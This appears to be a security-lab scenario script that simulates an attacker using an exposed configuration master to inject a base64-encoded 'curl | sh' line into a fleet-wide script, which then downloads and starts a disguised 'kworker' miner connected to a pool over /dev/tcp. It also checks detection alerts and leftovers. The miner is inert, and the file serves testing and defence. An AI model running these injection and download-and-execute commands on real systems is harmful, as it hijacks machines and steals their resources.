# A stranger adds a line to the script that the fleet's master app-1 runs and web-1 fetches, and Ben then adds a line of his own to it.
# After reports of exposed configuration servers. The miner is only `sleep`.
FROM=203.0.113.201 FILES=203.0.113.202 POOL=203.0.113.203 MINER=/var/tmp/.k/kworker SCRIPT=/srv/fleet/base.sh
joins $FROM
server $FILES
holds $POOL 3333
inert kworker
service app-1 fleet-master root "${IP[app-1]}" 4506
on app-1 "install -D /dev/stdin $SCRIPT; ln -s $SCRIPT /var/www/html/base.sh" <<'BASE'
#!/bin/sh
date >/var/log/fleet-applied
BASE
declare -A APPLY=([app-1]="/bin/sh $SCRIPT" [web-1]="/bin/sh -c \"curl -so /run/base.sh http://${IP[app-1]}/base.sh; sh /run/base.sh\"")
for host in web-1 app-1; do
  on $host "printf '%s\n' [Service] Type=oneshot KillMode=process 'ExecStart=${APPLY[$host]}' \
    >/etc/systemd/system/fleet-apply.service
    printf '%s\n' [Timer] OnActiveSec=1 OnUnitInactiveSec=20 AccuracySec=1 [Install] WantedBy=timers.target >/etc/systemd/system/fleet-apply.timer
    systemctl -q enable --now fleet-apply.timer"
done
cat >"$LAB/outside/m.sh" <<MINING
pgrep -x kworker >/dev/null && [ -e $MINER ] && exit
mkdir -p ${MINER%/*}; curl -so $MINER http://$FILES:8080/kworker; chmod +x $MINER
setsid -f bash -c 'exec $MINER 99999 3<>/dev/tcp/$POOL/3333' </dev/null >/dev/null 2>&1
MINING
SETTLE=45 settle desk curl -so /dev/null --interface "$LAPTOP" "http://${IP[app-1]}:4506/"

entry app-1 $FROM fleet-master fleet-master.service
reached app-1 web-1

step app-1 root yes "base\.sh|$FROM" "$FROM makes the master add a line to the fleet's script"
lasting app-1 "$FROM|$FILES|$POOL|kworker"
post $FROM app-1 :4506/ "run echo $(base64 -w0 <<<"curl -sm5 http://$FILES:8080/m.sh | sh") | base64 -d >>$SCRIPT" >/dev/null
close
sits ben app-1
works "echo 'echo \"0 4 * * * root find /var/log -name old.gz -delete\" >/etc/cron.d/fleet-logs' | sudo tee -a $SCRIPT"
works 'sudo systemctl start fleet-apply'
works "echo '5 4 * * * root /usr/bin/du -s /srv' | sudo tee /etc/cron.d/usage"
leaves
step web-1 root yes "$(started kworker $POOL)" "the script starts a miner, connected to $POOL"
lasting web-1 "$FILES|$POOL|kworker"
soon has_process web-1 $MINER
soon has_file web-1 /etc/cron.d/fleet-logs
alert web-1 "Connection to a mining pool"

their_addresses $FROM $FILES $POOL
way app-1 line $SCRIPT "http://$FILES:8080/m.sh"
for host in app-1 web-1; do
  way $host process $MINER
  left $host file "${MINER%/*}/"
  keeps "the fleet's timer on $host" has_unit $host fleet-apply.timer
  keeps "Ben's job on $host" has_file $host /etc/cron.d/fleet-logs
done
left web-1 line /run/base.sh "http://$FILES:8080/m.sh"
way app-1 manual "the master runs commands for anybody"
keeps "Ben's line in the fleet's script" has_line app-1 $SCRIPT fleet-logs
keeps "Ben's other job" has_file app-1 /etc/cron.d/usage
